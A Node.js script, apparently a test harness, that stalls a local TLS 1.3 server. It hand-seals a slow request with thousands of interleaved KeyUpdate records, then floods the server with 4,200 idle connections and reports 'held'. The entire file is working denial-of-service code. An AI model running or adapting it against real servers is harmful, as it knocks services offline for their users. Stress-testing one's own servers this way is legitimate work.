// A stranger who stalls a TLS port: node stall.mjs PORT. It makes the server block in a write, crowds it with idle
// connections, prints a line, and holds its socket until it is killed. It is a process of its own because it computes for seconds.
import { createCipheriv, createHmac } from 'node:crypto'
import { once } from 'node:events'
import { connect } from 'node:net'
import { Duplex } from 'node:stream'
import { setTimeout as sleep } from 'node:timers/promises'
import { connect as connectByTls } from 'node:tls'

const CROWD = 4200
/** A server gives a request ten seconds. If the sealing takes most of that, the attack has failed, and the program exits 1. */
const PATIENCE_MS = 7000
const [APPLICATION_DATA, HANDSHAKE] = [23, 22]
const KEY_UPDATE = [24, 0, 0, 1, 1]
const port = Number(process.argv[2])

/** Seals the records of a slow request by hand. Between its bytes are KeyUpdates, each of which the server must answer. */
function slowRequest(secret) {
  const records = []
  let sequence = 0
  const expand = (label, length) =>
    createHmac('sha256', secret)
      .update(Buffer.from([0, length, 6 + label.length, ...Buffer.from(`tls13 ${label}`), 0, 1]))
      .digest()
      .subarray(0, length)
  const seal = (kind, content) => {
    const [nonce, header] = [expand('iv', 12), Buffer.from([APPLICATION_DATA, 3, 3, 0, content.length + 17])]
    nonce[11] ^= sequence++
    const cipher = createCipheriv('aes-128-gcm', expand('key', 16), nonce).setAAD(header)
    records.push(Buffer.concat([header, cipher.update(Buffer.from([...content, kind])), cipher.final(), cipher.getAuthTag()]))
  }
  for (const byte of Buffer.from(`GET / HTTP/1.1\r\nX: ${'x'.repeat(16_000)}`)) {
    seal(APPLICATION_DATA, [byte])
    for (let i = 0; i < 15; i++) {
      seal(HANDSHAKE, KEY_UPDATE)
      ;[secret, sequence] = [expand('traffic upd', 32), 0]
    }
  }
  return Buffer.concat(records)
}

// The handshake's last flight is held back until the sealing is done, so that the time for the request starts only then.
const raw = connect(port, '127.0.0.1').on('error', () => {})
let secret
const flight = []
const wire = new Duplex({
  read() {},
  write(chunk, _, done) {
    if (secret) flight.push(chunk)
    else raw.write(chunk)
    done()
  },
})
raw.on('data', (chunk) => wire.push(chunk))
const client = connectByTls({ socket: wire, rejectUnauthorized: false, minVersion: 'TLSv1.3', ciphers: 'TLS_AES_128_GCM_SHA256' })
client.on('keylog', (line) => {
  const [label, , hex] = line.toString().trim().split(' ')
  if (label === 'CLIENT_TRAFFIC_SECRET_0') secret = Buffer.from(hex, 'hex')
})
await once(client, 'secureConnect')
const began = Date.now()
await sleep(100)
raw.pause().write(Buffer.concat([...flight, slowRequest(secret)]))
if (Date.now() - began > PATIENCE_MS) process.exit(1)
await sleep(4000)

const crowd = []
while (crowd.length < CROWD) {
  crowd.push(connect(port, '127.0.0.1').on('error', () => {}))
  if (crowd.length % 100 === 0) await sleep(20)
}
await sleep(1000)
for (const socket of crowd) socket.destroy()
console.log('held')
setInterval(() => {}, 1000)
